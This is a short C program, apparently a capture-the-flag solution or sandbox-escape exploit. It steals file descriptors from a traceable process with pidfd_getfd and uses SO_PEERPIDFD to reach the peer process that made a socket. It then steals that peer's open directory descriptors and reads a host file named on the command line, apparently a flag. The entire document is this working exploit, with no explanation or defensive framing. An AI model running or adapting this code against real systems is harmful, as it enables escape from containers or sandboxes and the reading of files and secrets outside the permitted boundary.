/* peer PID SECONDS FLAG: takes a socket from a process that it may trace, asks that for who has made it, and reads a file of
 * the host's by a folder that this one has open (pidfd_getfd(2); SO_PEERPIDFD of socket(7), since Linux 6.5). */
#define _GNU_SOURCE
#include <fcntl.h>
#include <stdio.h>
#include <stdlib.h>
#include <sys/socket.h>
#include <sys/syscall.h>
#include <time.h>
#include <unistd.h>

enum { PEER = 77, DESCRIPTORS = 40 };

static int take(int process, int number) { return syscall(SYS_pidfd_getfd, process, number, 0); }

static int maker_of_a_socket(int process) {
    for (int number = 3; number < DESCRIPTORS; number++) {
        int taken = take(process, number), maker;
        socklen_t size = sizeof maker;
        if (taken < 0) continue;
        int failed = getsockopt(taken, SOL_SOCKET, PEER, &maker, &size);
        close(taken);
        if (!failed) return maker;
    }
    return -1;
}

int main(int count, char **words) {
    if (count != 4) return 2;
    int process = -1, maker = -1;
    for (time_t end = time(0) + atoi(words[2]); maker < 0 && time(0) < end;) {
        if (process < 0) process = syscall(SYS_pidfd_open, atoi(words[1]), 0);
        if (process >= 0) maker = maker_of_a_socket(process);
    }
    for (int number = 0; maker >= 0 && number < DESCRIPTORS; number++) {
        char text[100];
        int length = read(openat(take(maker, number), words[3], O_RDONLY), text, sizeof text);
        if (length > 0) return write(1, text, length) < 0;
    }
    return 1;
}
